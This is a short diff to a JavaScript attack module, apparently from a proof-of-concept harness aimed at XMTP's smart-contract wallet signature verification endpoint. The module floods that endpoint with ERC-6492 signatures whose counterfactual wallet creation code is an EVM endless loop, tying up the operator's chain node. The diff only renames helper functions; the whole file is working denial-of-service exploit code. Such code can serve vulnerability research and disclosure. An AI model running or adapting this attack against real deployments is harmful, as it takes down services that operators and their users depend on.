@@ -1,8 +1,8 @@
 // Makes the operator's chain node run an endless loop, as the creation code of a wallet that does not exist yet.
 
 /** @import { Attacker } from "../flood.mjs" */
-import { CHAIN_ID, FACTORY, bytes, someHash, wrapped } from "../evm.mjs";
-import { bodyOf, flood } from "../flood.mjs";
+import { CHAIN_ID, FACTORY, bytes, randomHash, erc6492Signature } from "../evm.mjs";
+import { encodeBody, flood } from "../flood.mjs";
 
 const VERIFY = "/xmtp.backend.v1.IdentityService/VerifySmartContractWalletSignatures";
 /** JUMPDEST, PUSH1 0, JUMP. */
@@ -12,10 +12,10 @@ const ENDLESS_LOOP = "5b600056";
 export function attack(target) {
   const signature = () => ({
     accountId: `eip155:${CHAIN_ID}:0x${"11".repeat(20)}`,
-    hash: bytes(someHash()),
-    signature: bytes(wrapped(FACTORY, someHash() + ENDLESS_LOOP, "0x00")),
+    hash: bytes(randomHash()),
+    signature: bytes(erc6492Signature(FACTORY, randomHash() + ENDLESS_LOOP, "0x00")),
   });
   const body = () =>
-    bodyOf("VerifySmartContractWalletSignaturesRequest", { signatures: Array.from({ length: 20 }, signature) });
+    encodeBody("VerifySmartContractWalletSignaturesRequest", { signatures: Array.from({ length: 20 }, signature) });
   return flood(target, { connections: 8, path: VERIFY, body });
 }
